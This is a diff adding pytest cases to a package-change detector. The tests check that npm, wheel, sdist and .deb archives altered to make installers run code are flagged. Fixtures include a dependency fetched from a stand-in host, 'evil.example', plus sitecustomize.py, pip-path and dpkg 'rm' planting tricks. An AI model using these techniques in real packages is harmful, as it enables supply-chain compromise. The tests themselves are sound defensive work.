@@ -12,7 +12,8 @@ from pathlib import Path
 
 import pytest
 
-from quorumseal.artifacts.contents.changes import find_autostarts, find_needed_packages
+from quorumseal.artifacts.contents.change import Weight
+from quorumseal.artifacts.contents.changes import find_autostarts, find_changes, find_needed_packages
 from tests.quorumseal.artifacts.contents.test_reader import read
 from tests.stage.archives import deb, entry, record, tar, tgz, with_field, zipped
 from tests.stage.table import for_each_row
@@ -205,3 +206,54 @@ def test_whatever_dpkg_runs_was_shown_or_refused(
         )
     assert (folder / "ran").exists()
     assert is_shown_or_refused(folder / "w.deb")
+
+
+def _npm(dependencies: str, *more: bytes) -> bytes:
+    return tgz(entry("package/package.json", f'{{"dependencies": {dependencies}}}'), *more)
+
+
+def _wheel(*names: str) -> bytes:
+    return zipped(
+        dict.fromkeys(("w/__init__.py", "w-1.dist-info/METADATA", "w-1.dist-info/WHEEL", *names), "")
+    )
+
+
+ADDRESS = '"https://evil.example/e.tgz"'
+IMPORTING = '[project]\n[tool.setuptools.dynamic]\nversion = {attr = "v.V"}'
+SEEN_TO_RUN = {
+    "dependencies without names": ("w.tgz", _npm("{}"), _npm(f"[{ADDRESS}]")),
+    "an address behind a second mention": (
+        "w.tgz",
+        _npm('{"left": "1"}'),
+        _npm(f'{{"left": {ADDRESS}}}', entry("package/PKG-INFO", "Requires-Dist: left")),
+    ),
+    "a backslash for pip": ("w.tar.gz", tgz(HARMLESS), tgz(HARMLESS, entry("w\\setup.py"))),
+    "sources that look like a wheel": (
+        "w.zip",
+        zipped({"w/pyproject.toml": ""}),
+        zipped({f"w.dist-info/{name}": "" for name in ("pyproject.toml", "WHEEL", "setup.py")}),
+    ),
+    "a setting that imports a file": (
+        "w.tar.gz",
+        tgz(HARMLESS),
+        tgz(entry("w/PKG-INFO", "Name: w"), entry("w/pyproject.toml", IMPORTING)),
+    ),
+    "data without a name": ("w.whl", _wheel(), _wheel(".data/purelib/sitecustomize.py")),
+    "a module behind a link": (
+        "w.whl",
+        _wheel(),
+        _wheel("w-1.data/data/lib64/python3/site-packages/pip/a.py"),
+    ),
+    "a command that dpkg calls": ("w.deb", _deb(), _deb(_script("./usr/sbin/rm"))),
+}
+
+
+@for_each_row("case", SEEN_TO_RUN.values(), ids=SEEN_TO_RUN)
+def test_what_an_attacker_got_installers_to_run_is_a_warning(case: tuple[str, bytes, bytes]) -> None:
+    name, old, new = case
+
+    def warns(data: bytes) -> bool:
+        changes = find_changes(read(old, name), read(data, name))
+        return any(change.weight is not Weight.RECORD for change in changes)
+
+    assert (warns(old), warns(new)) == (False, True)
